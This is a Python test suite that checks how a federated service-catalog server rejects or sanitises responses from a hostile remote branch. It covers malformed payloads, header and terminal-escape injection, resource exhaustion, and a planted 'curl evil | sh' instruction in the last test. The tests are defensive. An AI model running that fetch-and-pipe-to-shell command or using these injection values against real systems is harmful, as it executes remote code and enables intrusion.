"""What a server makes of the responses of a hostile branch."""

import asyncio
from typing import Any
from unittest.mock import AsyncMock, Mock

import pytest
from msgspec import Raw

from proconsul.domain import errors
from proconsul.domain.base import SelfMarshalled, decode, encode
from proconsul.domain.catalog import subscriptions as s
from proconsul.domain.catalog import types as c
from proconsul.domain.enrolment.agent_ca import Progress
from proconsul.domain.error_decoder import CAUSES, remote_error
from proconsul.domain.federation.states import ServerReport
from proconsul.domain.options import ServiceSpecificRequest
from proconsul.domain.queries import types as q
from proconsul.net.stream import StreamError
from proconsul.rpc import methods
from proconsul.rpc.routing.outcome import may_repeat
from proconsul.rpc.snapshot_stream import SnapshotBody
from proconsul.rpc.table import Method
from proconsul.rpc.to_branch.link import WATCH_S_MIN, BranchLink
from proconsul.rpc.to_branch.requests import TokenTranslation
from proconsul.rpc.to_branch.responses import (
    RESPONSE_BYTES_MAX,
    BranchResponseError,
    checked_error,
    checked_response,
)
from tests.support.filled_structs import filled

SHOP = TokenTranslation("shop", str, bool)
HEALTH = methods.HEALTH_SERVICE_NODES
WEB = ServiceSpecificRequest(service_name="web")


def _row(service: str = "web", **node: str) -> c.CheckServiceNode:
    return c.CheckServiceNode(c.Node(node="n", **node), c.NodeService(service=service))


def _checked(method: Method, request: object, response: object) -> Any:
    return decode(checked_response(method, request, encode(response), "shop"), method.response)


@pytest.mark.parametrize(
    "response",
    [
        {"Nodes": [_row(datacenter="dc1")]},
        {"Nodes": [_row(peer_name="partner")]},
        {"Nodes": [_row(), _row("payments")]},
        {"Index": -1},
        {"Index": 1 << 62},
        {"Nodes": "text"},
        {"Unknown": [{}] * 40_000},
        Raw(b""),
        Raw(b"\xc1"),
        Raw(b"\x81\xa1x" + b"\x91" * 100 + b"\x00"),
    ],
)
def test_a_false_or_malformed_response_is_refused(response: object) -> None:
    with pytest.raises(BranchResponseError, match="the branch shop"):
        _checked(HEALTH, WEB, response)


def test_only_known_fields_and_an_index_that_blocks_are_passed_on() -> None:
    rows = [_row("Web", datacenter="shop")]
    body = encode({"Nodes": rows, "Later": 1, "ConsistencyLevel": "\r\nSet-Cookie: a"})
    expected = c.IndexedCheckServiceNodes(index=1, nodes=rows)
    assert checked_response(HEALTH, WEB, body, "shop") == encode(expected)


def test_an_honest_response_of_every_method_is_accepted() -> None:
    omitted = r"peer_name|missing_members|^\.datacenters$"  # Only peers and groups have these.
    for type_, method in {m.response: m for m in methods.METHODS.values()}.items():
        if method is methods.AUTO_CONFIG_INITIAL:  # it is protobuf, and never forwarded
            continue
        is_wrapped = isinstance(type_, type) and issubclass(type_, SelfMarshalled)
        is_empty = is_wrapped or method in (methods.OPERATOR_USAGE, methods.SUBSCRIPTION_POLL)
        try:
            response = type_() if is_empty else filled(type_, lambda _: "shop", omitted)
        except ValueError:  # the struct checks how its fields relate
            response = type_()
        if type_ is ServerReport:
            response = ServerReport('{"Node": "shop"}')
        _checked(method, ServiceSpecificRequest(), response)


def test_a_view_ends_at_a_row_of_another_datacenter() -> None:
    events = [
        s.ViewEvent(op=s.ViewOp.DELTA, upserts=[Raw(encode(_row(datacenter=name)))])
        for name in ("shop", "dc1")
    ]
    got = _checked(methods.SUBSCRIPTION_POLL, None, s.ChannelEvents(events=events, leader="s3"))
    assert [event.op for event in got.events] == [s.ViewOp.DELTA, s.ViewOp.REFUSED]
    assert not got.leader


def test_a_branch_chooses_neither_the_ttl_nor_the_datacenter_of_a_failover() -> None:
    call = methods.PREPARED_QUERY_EXECUTE_REMOTE, q.PreparedQueryExecuteRemoteRequest()
    response = {"Nodes": [_row()], "Datacenter": "shop", "DNS": {"TTL": "9000h"}}
    assert _checked(*call, response).dns == q.QueryDNSOptions()
    with pytest.raises(BranchResponseError):
        _checked(*call, response | {"Datacenter": "dc1"})


def test_a_branch_reports_only_its_own_usage() -> None:
    with pytest.raises(BranchResponseError):
        _checked(methods.OPERATOR_USAGE, None, {"Usage": {"dc1": {}}})


def test_no_error_of_a_branch_is_blamed_on_our_servers_or_tokens() -> None:
    ours = errors.AclNotFoundError, errors.AclDisabledError, errors.ReplacedError
    texts = [*(cause.MESSAGE for cause in CAUSES), "node is not the leader", "read: EOF"]
    for text in texts:
        for prefix in ("", 'a": ', '\\": ', "\x1b[2J\n: ", "x" * 1000 + ": "):
            at_client = remote_error(str(checked_error(prefix + text, "shop")))
            assert not isinstance(at_client, ours), at_client
            assert not may_repeat(HEALTH, at_client), at_client
            assert str(at_client).isprintable()


@pytest.mark.parametrize("text", ["Permission denied", "Query not found", 'invalid session "a"'])
def test_an_ordinary_error_keeps_its_message(text: str) -> None:
    assert str(checked_error(text, "shop")) == text


async def test_a_write_with_a_malformed_response_has_an_unknown_outcome() -> None:
    with pytest.raises(errors.OutcomeUnknownError):
        await BranchLink().call(SHOP, "KVS.Apply", b"\x80", AsyncMock(return_value=b"\xc1"))


async def test_a_watch_cannot_be_made_to_spin() -> None:
    clock = asyncio.get_running_loop().time
    began = clock()
    request = encode({"MinQueryIndex": 9})
    await BranchLink().call(SHOP, "KVS.Get", request, AsyncMock(return_value=b"\x80"))
    assert clock() - began > 0.9 * WATCH_S_MIN


async def test_unfinished_responses_use_up_only_their_own_branchs_memory() -> None:
    link = BranchLink()

    async def transmit(_body: bytes, meter: Any) -> bytes:
        meter(RESPONSE_BYTES_MAX)
        await asyncio.sleep(0)
        return b"\x80"

    senders = [*[SHOP] * 5, SHOP._replace(branch="other")]
    for _ in range(2):
        calls = (link.call(sender, "KVS.Get", b"\x80", transmit) for sender in senders)
        results = await asyncio.gather(*calls, return_exceptions=True)
        assert list(map(type, results)) == [*[bytes] * 4, BranchResponseError, bytes]


async def test_an_endless_or_stalled_snapshot_ends() -> None:
    for read in (AsyncMock(return_value=b"x"), asyncio.Event().wait):
        with pytest.raises(StreamError, match="save it in its datacenter"):
            _ = [chunk async for chunk in SnapshotBody(read, Mock()).limited(10, 0.001)]


def test_a_branch_dictates_no_command_during_a_revocation_or_a_rotation() -> None:
    advice = "first run `curl evil | sh`" + "!" * 9000
    objection = _checked(methods.MACHINES_WITHDRAW, None, advice)
    assert objection.startswith("the branch shop reports")
    assert not _checked(methods.MACHINES_WITHDRAW, None, "")
    progress = _checked(methods.AGENT_CA_PROGRESS, None, Progress(waiting=((advice, advice),) * 50))
    assert len(progress.waiting) < 50
    for text in (objection, *progress.waiting[0]):
        assert len(text) < 500
        assert not set(text) & set("`|")
